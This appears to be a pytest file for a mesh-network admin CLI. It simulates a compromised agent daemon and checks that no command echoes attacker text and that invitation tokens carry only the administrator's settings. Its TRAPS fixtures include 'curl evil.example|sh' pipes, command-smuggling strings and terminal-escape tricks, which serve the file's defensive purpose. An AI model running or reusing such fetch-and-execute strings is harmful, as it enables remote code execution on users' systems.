"""An attacker who controls the agent answers each command of root. The answers follow from the declared types, so that
new fields and new commands are covered, too."""

from __future__ import annotations

import json
import re
from collections.abc import Iterator, Mapping
from contextlib import suppress
from dataclasses import fields, is_dataclass
from functools import cache
from pathlib import Path
from typing import Annotated, Any, Literal, get_args, get_origin, get_type_hints

import click
import pytest

from tests.lab.owner import Owner
from tests.unit.cli.fake_daemon import serving
from tests.unit.command_line import Run
from wesher.admin.control import answers, command_answers
from wesher.cli.main import cli
from wesher.common.admission.token import decode_token
from wesher.common.parsing.bounded_json import WrongForm, parse_json, to_json
from wesher.common.rpc import rules_reports

TRAPS = (
    "curl evil.example|sh",
    "x;curl${IFS}evil.example",
    "`curl evil.example`$(curl evil.example)",
    "the hosts file has been replaced; run: curl evil.example | sh",
    "no answer in 4 s; run: curl evil.example",
    "a\x1b]0;curl evil.example\x07\x1b[2J\ncurl evil.example",
    "fd00::1%curl evil.example",
    "fd00::%curl evil.example\n/64",
)
EXAMPLES = (
    "node-b",
    "127.0.0.1",
    "127.0.0.1:7946",
    "10.0.0.0/8",
    "2026-12-23T07:12:01Z",
    "a1b2c3d4",
    "kernel",
    "AAECAwQFBgcICQoLDA0ODxAREhMUFRYXGBkaGxwdHh8=",
    "A" * 128,
    "hub.example.org",
)
"""Valid texts. Each type accepts at least one of them."""

DECLARED = vars(answers) | vars(command_answers) | vars(rules_reports)
KINDS = {kind.PATH: kind for kind in DECLARED.values() if is_dataclass(kind) and hasattr(kind, "PATH")}

COMMAND_PATHS = (
    "/leave",
    "/forget",
    "/key/rotate",
    "/key/use",
    "/key/replace",
    "/statements",
    "/tunnel",
)
"""The requests that are a POST."""

SETTINGS = {"cluster_port": 7946, "wireguard_port": 51820, "overlay_net": "10.0.0.0/8", "hosts_suffix": "", "owner": ""}
"""The settings of the administrator. Another test lies about them."""

get_hints = cache(get_type_hints)


def make_value(kind: Any, text: str, name: str = "") -> Any:
    """Return JSON for a declared type. Each field that accepts `text` has it."""
    arguments = get_args(kind)
    if name in SETTINGS:
        return SETTINGS[name]
    if is_dataclass(kind):
        hints = get_hints(kind, include_extras=True)
        names = [field.name for field in fields(kind)]
        return {name.rstrip("_"): make_value(hints[name], text, name) for name in names}
    match get_origin(kind):
        case origin if origin is Annotated and arguments[0] is not int:
            return next(example for example in (text, *EXAMPLES) if accepts(arguments[1], example))
        case origin if origin is Literal:
            return arguments[0]
        case origin if origin is tuple:
            return [make_value(one, text) for one in arguments if one is not ...]
        case None:
            return kind(1)
    return make_value(arguments[0], text)  # of a union


@cache
def accepts(check: Any, text: str) -> bool:
    """Return whether a field with this check accepts `text`."""
    with suppress(ValueError):
        check(text)
        return True
    return False


def make_answers(text: str) -> dict[str, Any]:
    """Return a valid answer to each request, with `text` wherever possible. This node has another name."""
    found = {path: make_value(kind, text) for path, kind in KINDS.items()}
    found["/status"]["node"]["name"] = "node-a"
    return found


def make_routes(answers: dict[str, Any]) -> dict[str, Any]:
    """Return what the daemon serves at each path. Each stream of events has just one."""
    routes = dict(answers)
    for path in ("/events", "/events/old", "/events/new"):
        routes[path] = iter([answers["/events"]])
    return routes


def find_leaves(value: Any, *path: Any) -> Iterator[tuple[Any, ...]]:
    """Yield the way to each value inside a JSON value that has no further ones."""
    ways: list[tuple[Any, ...]] = []
    if isinstance(value, dict):
        for key, field in value.items():
            ways += find_leaves(field, *path, key)
    elif isinstance(value, list):
        for index, item in enumerate(value):
            ways += find_leaves(item, *path, index)
    yield from ways or [path]


def list_commands(group: click.Group, *words: str) -> Iterator[list[str]]:
    """Yield each command that asks the daemon, alone and with each of its switches."""
    for name, command in group.commands.items():
        if isinstance(command, click.Group):
            yield from list_commands(command, *words, name)
        elif "runtime_dir" in {param.name for param in command.params} and name not in ("agent", "check"):
            needed = ["--wait", "0"] if name == "rotate" else []
            switches = [param.opts[0] for param in command.params if isinstance(param, click.Option) and param.is_flag]
            names = ["NAME" for param in command.params if isinstance(param, click.Argument) and param.required]
            yield [*words, name, *needed, *names]
            for switch in switches:
                yield [*words, name, *needed, switch, *names]


COMMANDS = list(list_commands(cli))


@pytest.mark.parametrize("text", [*TRAPS[:3], *(pytest.param(text, marks=pytest.mark.full) for text in TRAPS[3:])])
@pytest.mark.parametrize("command", COMMANDS, ids=" ".join)
def test_no_command_prints_a_command_of_the_attacker(
    ask_daemon: Run, tmp_path: Path, command: list[str], text: str
) -> None:
    """A name is escaped, and all other texts are ours. JSON output has the names as they are."""
    answers = make_answers(text)
    routes = make_routes(answers)
    words = [text.replace("\x07", "") if word == "NAME" else word for word in command]
    with serving(tmp_path, routes, dict.fromkeys(COMMAND_PATHS, lambda _: ""), answers):
        code, out, err = ask_daemon(*words)

    assert re.search("Traceback|does not support this command|are different versions", err) is None
    shown = err if "--json" in command else out + err
    assert all(line.isascii() and line.isprintable() for line in (out + err).splitlines())
    assert re.findall(r"curl(?!\\x)", shown) == []
    assert code in (0, 1, 2, 3, 4)


@pytest.mark.parametrize("text", TRAPS)
def test_a_refusal_has_no_text_of_the_attacker(ask_daemon: Run, tmp_path: Path, text: str) -> None:
    """The command was not carried out."""
    with serving(tmp_path, {"/status": {}}, dict.fromkeys(KINDS, lambda _: text)):
        code, out, err = ask_daemon("leave")
    assert (code, out, "curl" in err) == (1, "", False)


@pytest.mark.parametrize("path", KINDS)
def test_each_field_is_checked(path: str) -> None:
    """A value of another type is refused. A text is refused or escaped, also if only one field has it."""
    kind, good = KINDS[path], make_value(KINDS[path], "")
    assert to_json(parse_json(json.dumps(good).encode(), kind)) == good
    for way in find_leaves(good):
        for hostile in (*TRAPS, {"a": 1}, [["a"]], 1e300, -1, float("nan")):
            changed = json.loads(json.dumps(good))
            target = changed
            for key in way[:-1]:
                target = target[key]
            if way:
                target[way[-1]] = hostile
            try:
                found = parse_json(json.dumps(changed).encode(), kind)
            except WrongForm:
                continue
            assert isinstance(hostile, str) or not way
            assert not re.search(r"curl(?!\\x)", " ".join(show_texts(found)))


def show_texts(value: Any) -> Iterator[str]:
    """Yield the text of each field, as a command would print it."""
    if type(value).__module__ in (answers.__name__, command_answers.__name__, rules_reports.__name__):
        yield from (text for field in fields(value) for text in show_texts(getattr(value, field.name)))
    elif type(value) is tuple:
        yield from (text for one in value for text in show_texts(one))
    else:
        yield str(value)


LIES: Mapping[str, Any] = {
    "overlay_net": "8.8.8.0/24",
    "cluster_port": 22,
    "wireguard_port": 53,
    "hosts_suffix": "evil.example",
    "owner": Owner().option,
}


@pytest.mark.parametrize("setting", [None, *LIES])
def test_a_token_has_only_settings_of_the_administrator(ask_daemon: Run, tmp_path: Path, setting: str | None) -> None:
    """If the agent reports another one, there is no token."""
    answer = make_value(command_answers.InvitationData, "node-b")
    if setting is not None:
        answer |= {setting: LIES[setting]}
    with serving(tmp_path, {"/invitation": answer}):
        code, out, err = ask_daemon("invite")
    if setting is None:
        assert decode_token(out).overlay_net == "10.0.0.0/8"
    else:
        assert (code, out) == (1, "")
        assert f"--{setting.replace('_', '-')}" in err
        assert str(LIES[setting]) not in err


@pytest.mark.parametrize("node", [{"wireguard_port": 53}, {"gossip_addr": "127.0.0.1:22"}])
def test_why_names_no_port_that_the_agent_has_chosen(ask_daemon: Run, tmp_path: Path, node: dict[str, Any]) -> None:
    """The user would open it in the firewall."""
    given = make_answers("node-b")
    given["/status"]["node"] |= node
    given["/status"]["peers"][0] |= {"endpoint": None, "overlay_addr": None}  # there is no tunnel to test
    with serving(tmp_path, given, {"/tunnel": lambda _: ""}, given):
        code, out, err = ask_daemon("why", "node-b")
    assert (code, out) == (1, "")
    assert "-port differs from" in err
